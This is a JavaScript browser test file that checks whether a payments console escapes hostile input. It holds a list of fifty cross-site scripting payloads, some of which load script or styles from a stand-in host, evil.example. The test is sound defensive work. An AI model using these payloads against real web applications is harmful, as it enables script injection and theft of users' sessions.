// Texts that attack the page, in every field that comes from outside: all fifty in each, on every screen.
import assert from 'node:assert/strict';
import { readFileSync } from 'node:fs';
import { test } from 'node:test';
import { answerFor, answers } from './answers.mjs';
import { open, visit } from './browser.mjs';
import { origin, orphan, stuck } from './hub.mjs';

const run = 'alert(document.domain)';
export const payloads = [
  `<script>${run}</script>`, `"><script>${run}</script>`, `'><script>${run}</script>`, `</title><script>${run}</script>`, `</textarea><script>${run}</script>`,
  `</style><script>${run}</script>`, `</script><script>${run}</script>`, `<script src=//evil.example/x.js></script>`, `<img src=x onerror=${run}>`, `"><img src=x onerror=${run}>`,
  `'><img src=x onerror='${run}'>`, `<img src=x onerror=&#97;lert(1)>`, `<img/src/onerror=${run}>`, `<svg onload=${run}>`, `<svg><script>${run}</script></svg>`,
  `<svg><animate onbegin=${run} attributeName=x dur=1s>`, `<svg><a xlink:href="javascript:${run}"><text>x</text></a></svg>`, `<math><mtext><img src=x onerror=${run}></mtext></math>`,
  `<iframe src="javascript:${run}"></iframe>`, `<iframe srcdoc="<script>${run}</script>"></iframe>`, `<object data="javascript:${run}"></object>`, `<embed src="javascript:${run}">`,
  `<body onload=${run}>`, `<input autofocus onfocus=${run}>`, `<select autofocus onfocus=${run}>`, `<textarea autofocus onfocus=${run}>`, `<details open ontoggle=${run}>x</details>`,
  `<video><source onerror=${run}></video>`, `<audio src=x onerror=${run}>`, `<marquee onstart=${run}>x</marquee>`, `<a href="javascript:${run}">x</a>`, `javascript:${run}`,
  `JaVaScRiPt:${run}`, `data:text/html,<script>${run}</script>`, `" onmouseover="${run}" x="`, `' onmouseover='${run}' x='`, `" style="background:url(javascript:${run})`,
  `<style>@import '//evil.example/x.css';</style>`, `<link rel=stylesheet href=//evil.example/x.css>`, `<base href="//evil.example/">`, `<meta http-equiv=refresh content="0;url=javascript:${run}">`,
  `<form action="javascript:${run}"><button>x</button></form>`, `{{constructor.constructor('${run}')()}}`, '${' + run + '}', `{@html '<img src=x onerror=${run}>'}`,
  `<!--><img src=x onerror=${run}>-->`, `<noscript><p title="</noscript><img src=x onerror=${run}>">`, `\\u003cimg src=x onerror=${run}\\u003e`, `%3Cscript%3E${run}%3C/script%3E`, `<template><img src=x onerror=${run}></template>`,
];

/** What a page must never hold: an element or an attribute that only a payload can have made. */
const made = () => [...document.querySelectorAll('main script, main img, main iframe, main object, main embed, main video, main audio, main marquee, main style, main link, main meta, main base, main math, main template, [onerror], [onload], [onfocus], [onmouseover], [ontoggle], a[href^="javascript" i], a[href^="data" i]')].map(e => e.outerHTML.slice(0, 200));

export function hostile() {
  test('fifty hostile texts in every field of every answer do nothing', async () => {
    assert.equal(new Set(payloads).size, 50);
    const all = payloads.join(' ');
    const escaped = all.replaceAll('&', '&amp;').replaceAll('<', '&lt;').replaceAll('"', '&quot;');
    const model = readFileSync(new URL('../../internal/testkit/phee/retiredflows/models/local-transfer.bpmn', import.meta.url), 'utf8').replaceAll('name="Credit payee"', `name="${escaped}"`);
    const hostile = answers((_, usual) => usual && all, model);
    const s = await open('/', {
      route: c => c.route('**/api/v1/**', r => {
        const path = new URL(r.request().url()).pathname;
        if (path.endsWith('/events')) return; // The stream stays open. Each time that it ends, the console reads everything again.
        const answer = answerFor(hostile, path);
        return r.fulfill(typeof answer === 'string' ? { body: answer } : { json: answer });
      }),
    });
    for (const path of ['/', '/payments', '/payments/x', '/payments/late', '/batches', '/batches/x', '/suspense', '/incidents', '/instances/1', '/inbox', '/inbox/x', '/processes', '/processes/7', '/workers', '/actions', '/actions/x', '/cluster', '/breaks', '/breaks/x', '/days/x/day', '/accounts', '/search?q=' + encodeURIComponent(payloads[0])]) {
      await visit(s.page, path);
      await s.page.locator('main').getByText('alert(document.domain)').locator('visible=true').first().waitFor().catch(e => { throw new Error(`${path}: ${e.message}`); });
      if (/payments\/|instances|processes\//.test(path)) await s.page.locator('.djs-shape').first().waitFor();
      await s.page.waitForFunction(() => !document.querySelector('main .outline, main [aria-busy=true]'));
      await s.page.evaluate(() => document.querySelectorAll('details').forEach(d => { d.open = true; }));
      for (const button of ['Retry', 'Refund', 'Attach', 'Approve', 'Resolve']) {
        const act = s.page.getByRole('main').getByRole('button', { name: button, exact: true }).first();
        if (!await act.isVisible()) continue;
        await act.click();
        const dialog = s.page.getByRole('dialog');
        await dialog.getByRole('button', { name: 'Close' }).click();
        await dialog.waitFor({ state: 'detached' });
      }
      assert.deepEqual(await s.page.evaluate(made), [], path);
    }
    await s.done();
  });

  test('hostile texts that came in through the hub do nothing', async () => {
    const [image, script] = [payloads[9], payloads[1]];
    const { id } = await stuck(image + script);
    const key = await orphan('hostile', script);
    const s = await open(`/payments/${id}`);
    await s.page.getByText('onerror').first().waitFor();
    assert.deepEqual(await s.page.evaluate(made), []);
    await s.page.goto(`${origin}/console/inbox/${encodeURIComponent(key)}`);
    await s.page.getByText('<script>').first().waitFor();
    assert.deepEqual(await s.page.evaluate(made), []);
    await s.done();
  });
}
